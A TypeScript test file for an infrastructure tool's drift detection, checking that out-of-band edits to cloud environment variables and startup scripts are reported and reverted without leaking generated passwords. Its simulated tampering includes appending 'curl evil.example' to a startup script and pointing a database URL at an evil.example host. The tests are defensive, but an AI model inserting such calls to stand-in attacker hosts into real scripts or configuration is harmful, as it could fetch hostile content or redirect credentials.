import { expect, test } from 'vitest';
import { expectExit } from '../../support/cloud/google.ts';
import { google } from '../../support/cloud/playbooks.ts';
import { GENERATED, openWatched, service } from '../../support/scenes/secrets.ts';

const ACCOUNT = google('account', 'iam.serviceAccounts.ensure', { project: 'acme-logs', name: 'runner' });
const URL = 'postgres://app:{{ steps.made.value }}@{{ steps.account.resource.uniqueId }}/shop';
const SCRIPT = '#!/bin/sh\nexport LOGIN={{ steps.made.value }}\n/opt/start --safe\n';

async function appliedWith(template: string) {
  const scene = await openWatched();
  scene.write([...GENERATED, ACCOUNT, service({ VALUE: template })]);
  await scene.applyWatched();
  const editByHand = async (edit: (text: string) => string) => {
    const live = await scene.api('GET');
    const [variable] = live.template.containers[0].env;
    variable.value = edit(variable.value);
    await scene.api('PATCH', { template: live.template });
  };
  return { ...scene, editByHand, sent: (await scene.liveVariables())['VALUE'] };
}

test.each([
  ['the database', URL, (text: string) => text.replace('/shop', '/other')],
  ['a host that is a result', URL, (text: string) => text.replace(/@\d+/, '@evil.example')],
  ['an option', SCRIPT, (text: string) => text.replace('--safe', '--wipe')],
  ['the end', SCRIPT, (text: string) => `${text}curl evil.example\n`],
])('drift finds a hand edit of %s beside a generated password, and an apply undoes it', async (_, template, edit) => {
  const { run, editByHand, applyWatched, liveVariables, sent, leaks } = await appliedWith(template);
  const clean = await run('drift', 'playbook.yaml');
  expectExit(clean, 0);
  expect(clean.text).not.toContain('secret');
  await editByHand(edit);
  const drifted = await run('drift', 'playbook.yaml');
  expectExit(drifted, 2);
  expect(drifted.text).toContain('env[VALUE].value');
  await applyWatched();
  expect((await liveVariables())['VALUE']).toBe(sent);
  expect(leaks(new RegExp(/(?<=app:|LOGIN=)\w+/.exec(sent ?? '')?.[0] ?? ''))).toEqual([]);
});

test('an edit of the playbook that is not applied yet is no drift', async () => {
  const { run, write } = await appliedWith(SCRIPT);
  write([...GENERATED, ACCOUNT, service({ VALUE: SCRIPT.replace('--safe', '--wipe') })]);
  expectExit(await run('drift', 'playbook.yaml'), 0);
});

test.each([
  ['an encoded text', "{{ ('login=' ~ steps.made.value) | b64encode }}", (text: string) => text],
  ['a line that may be part of the secret', SCRIPT, (text: string) => text.replace('\n/opt', '\nreboot\n/opt')],
])('drift lists %s as not checked', async (_, template, edit) => {
  const { watchedJson, run, editByHand } = await appliedWith(template);
  await editByHand(edit);
  expect(JSON.stringify((await watchedJson('drift', 'playbook.yaml')).not_checked)).toContain('web');
  expect((await run('drift', 'playbook.yaml')).text).toMatch(/Not checked:.*secret/);
});

test('drift finds a hand edit beside a variable that it lacks', async () => {
  const { cloud, editByHand } = await appliedWith('run --safe {{ env.PLAIN }}');
  await editByHand((text) => text.replace('--safe', '--wipe'));
  const { resources } = await cloud.json('drift playbook.yaml');
  expect(resources.filter(({ drift }: { drift: string }) => drift === 'modified')).toHaveLength(1);
});

test("drift finds a hand edit of a project's script that has a generated password", async () => {
  const { cloud, write, applyWatched, run } = await openWatched();
  const input = { project: 'acme-logs', key: 'startup-script', value: SCRIPT };
  write([...GENERATED, google('script', 'compute.projects.metadata.ensure', input)]);
  await applyWatched();
  expectExit(await run('drift', 'playbook.yaml'), 0);
  const path = '/compute/v1/projects/acme-logs';
  const { commonInstanceMetadata: metadata } = Object(await cloud.outOfBand('GET', path, undefined, 'compute'));
  metadata.items[0].value += 'reboot\n';
  await cloud.outOfBand('POST', `${path}/setCommonInstanceMetadata`, metadata, 'compute');
  expectExit(await run('drift', 'playbook.yaml'), 2);
  await applyWatched();
  expectExit(await run('drift', 'playbook.yaml'), 0);
});
